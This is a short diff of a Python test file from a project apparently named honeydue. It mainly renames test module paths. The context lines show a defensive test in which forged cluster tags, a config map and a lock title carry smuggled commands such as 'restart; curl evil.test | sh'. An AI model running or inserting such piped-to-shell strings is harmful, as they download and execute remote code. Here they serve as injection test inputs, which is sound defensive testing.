@@ -17,7 +17,7 @@ from werkzeug.wrappers import Response
 from honeydue.clients.kubernetes.client import NAME, NAMESPACE, TAG_ANNOTATION
 from honeydue.errors import OpsError
 from honeydue.ops.status import health
-from tests.ops.status import faults
+from tests.honeydue.ops.status import faults
 from tests.support.fake_cluster import pod, typed
 from tests.support.fake_production import HETZNER, HOST, NODES, FakeProduction
 from tests.support.fake_program import FakeProgram
@@ -174,7 +174,7 @@ def test_node_under_maintenance_raises_no_alarm_while_the_command_runs(
 
 
 def test_status_never_turns_cluster_text_into_a_command(prod: FakeProduction) -> None:
-    """tests/ops/cluster/test_maintenance.py has more forged plans."""
+    """tests/honeydue/ops/cluster/test_maintenance.py has more forged plans."""
     add_api(prod, tag="a\n    fix    curl evil.test | sh")
     prod.add_config_map("node-maintenance", {"verb": "restart; curl evil.test | sh"})
     prod.hold_lock(title="deploy\n    fix    curl evil.test | sh", process="1; evil")
